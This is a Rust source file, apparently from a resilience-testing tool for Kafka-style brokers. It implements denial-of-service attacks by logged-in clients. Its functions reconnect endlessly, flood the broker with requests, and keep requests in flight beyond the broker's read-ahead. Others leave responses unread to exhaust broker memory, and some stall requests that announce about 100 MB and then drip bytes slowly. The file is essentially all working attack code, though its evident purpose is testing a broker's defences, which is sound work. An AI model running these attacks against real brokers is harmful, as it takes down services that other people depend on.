// SPDX-License-Identifier: Apache-2.0
//! Attacks of clients that have logged in. Each connection has a thread, and is opened again if the broker closes it.

use super::{COUNTERS, Counters, Start};
use crate::accounts::Account;
use crate::connection::Connection;
use crate::requests::EncodedRequests;
use anyhow::{Context, Result};
use odradek_wire::frame;
use std::io::{self, BufReader, Read, Write};
use std::net::{Ipv4Addr, Shutdown, TcpStream};
use std::sync::Arc;
use std::time::Duration;

/// Connections that send requests.
pub(super) const CONNECTIONS: usize = 8;
/// Connections that do not read their responses. More than of the others: each needs some memory of the broker.
const UNREAD_CONNECTIONS: usize = 64;
/// Twice the number of unanswered requests that a broker reads from a connection.
const IN_FLIGHT: usize = 128;
/// Pause before a connection is opened again, so that refused clients do not use up the ports.
const RECONNECT_PAUSE: Duration = Duration::from_millis(20);
/// Timeout of each step of a login.
const LOGIN_TIMEOUT: Duration = Duration::from_secs(10);
/// A connection whose requests are refused reads responses in parts of this size.
const READ_BUFFER: usize = 256 << 10;
/// A stalled request announces as much as `socket.request.max.bytes` allows, and sends this part of it.
const STALLED_SIZE: u32 = 100_000_000;
const STALLED_PART: usize = 95_000_000;
/// Half of the stalled requests go on this slowly: more than nothing, and 40 minutes for the rest.
const DRIP: ([u8; 200], Duration) = ([0; 200], Duration::from_millis(100));

/// Uses connections again and again, as long as the process lives.
pub(super) fn connect_repeatedly(
    sources: Vec<Ipv4Addr>,
    account: Account,
    connections: usize,
    use_connection: impl Fn(usize, TcpStream) -> Result<()> + Send + Sync + 'static,
) -> Start {
    let use_connection = Arc::new(use_connection);
    Box::new(move |endpoints, has_effect| {
        for number in 0..connections {
            let (has_effect, use_connection) = (has_effect.clone(), Arc::clone(&use_connection));
            let (source, address) = (sources[number % sources.len()], endpoints.scram);
            std::thread::spawn(move || {
                loop {
                    let connected = Connection::scram(source, address, account, LOGIN_TIMEOUT);
                    if let Ok(Some(stream)) = connected.map(Connection::into_socket) {
                        Counters::add(&COUNTERS.connections, 1);
                        // The caller may have stopped waiting.
                        let _ = has_effect.send(());
                        // An error means that the broker has closed the connection.
                        let _ = use_connection(number, stream);
                    }
                    std::thread::sleep(RECONNECT_PAUSE);
                }
            });
        }
        Ok(connections)
    })
}

/// Removes the timeouts of a login: the broker may hold up an attacker as long as it likes.
fn without_timeouts(stream: &TcpStream) -> io::Result<()> {
    stream.set_read_timeout(None)?;
    stream.set_write_timeout(None)
}

/// Sends each of the requests on a connection of its own, as fast as the broker reads them, and reads the responses.
pub(super) fn send_requests(sources: Vec<Ipv4Addr>, account: Account, requests: Vec<EncodedRequests>) -> Start {
    connect_repeatedly(sources, account, CONNECTIONS, move |number, mut stream| {
        without_timeouts(&stream)?;
        let responses = stream.try_clone()?;
        let reader = std::thread::spawn(move || read_responses(responses));
        let EncodedRequests { bytes, count, .. } = &requests[number % requests.len()];
        while stream.write_all(bytes).is_ok() {
            Counters::add(&COUNTERS.requests, *count as u64);
        }
        stream.shutdown(Shutdown::Both)?;
        reader.join().ok().context("the reader panicked")?
    })
}

/// Keeps more requests in flight on each connection than the broker reads ahead, but does not fill the sockets: hundreds of
/// threads that do so take the processors from the broker for seconds, even with the lowest priority.
pub(super) fn keep_requests_in_flight(
    connections: usize,
    sources: Vec<Ipv4Addr>,
    account: Account,
    requests: EncodedRequests,
) -> Start {
    connect_repeatedly(sources, account, connections, move |_, mut stream| {
        without_timeouts(&stream)?;
        let EncodedRequests { bytes, count, .. } = &requests;
        let mut responses = BufReader::new(stream.try_clone()?);
        stream.write_all(&bytes.repeat(IN_FLIGHT))?;
        Counters::add(&COUNTERS.requests, (IN_FLIGHT * count) as u64);
        loop {
            (0..*count).try_for_each(|_| skip_response(&mut responses))?;
            stream.write_all(bytes)?;
            Counters::add(&COUNTERS.requests, *count as u64);
        }
    })
}

fn read_responses(stream: TcpStream) -> Result<()> {
    let mut stream = BufReader::with_capacity(READ_BUFFER, stream);
    loop {
        skip_response(&mut stream)?;
    }
}

pub(super) fn skip_response(stream: &mut impl Read) -> Result<()> {
    let mut size = [0; frame::SIZE_LENGTH];
    stream.read_exact(&mut size)?;
    io::copy(&mut stream.take(u64::from(u32::from_be_bytes(size))), &mut io::sink())?;
    Counters::add(&COUNTERS.responses, 1);
    Ok(())
}

/// See [`super::Attack::StalledRequests`].
pub(super) fn stall_requests(sources: Vec<Ipv4Addr>, account: Account) -> Start {
    let mut request = STALLED_SIZE.to_be_bytes().to_vec();
    // Metadata, version 4, correlation id 1, an empty client id, and the size of its list.
    request.extend([0, 3, 0, 4, 0, 0, 0, 1, 0, 0]);
    request.resize(STALLED_PART, 0);
    connect_repeatedly(sources, account, CONNECTIONS, move |number, mut stream| {
        without_timeouts(&stream)?;
        stream.write_all(&request)?;
        let (drip, pause) = DRIP;
        if number % 2 == 0 {
            loop {
                stream.write_all(&drip)?;
                std::thread::sleep(pause);
            }
        }
        // Returns when the broker closes the connection.
        stream.read_exact(&mut [0])?;
        Ok(())
    })
}

/// See [`super::Attack::UnreadResponses`].
pub(super) fn leave_responses_unread(
    sources: Vec<Ipv4Addr>,
    account: Account,
    requests: Vec<EncodedRequests>,
) -> Start {
    connect_repeatedly(sources, account, UNREAD_CONNECTIONS, move |number, mut stream| {
        without_timeouts(&stream)?;
        let EncodedRequests { bytes, count, .. } = &requests[number % requests.len()];
        loop {
            stream.write_all(bytes)?;
            Counters::add(&COUNTERS.requests, *count as u64);
        }
    })
}
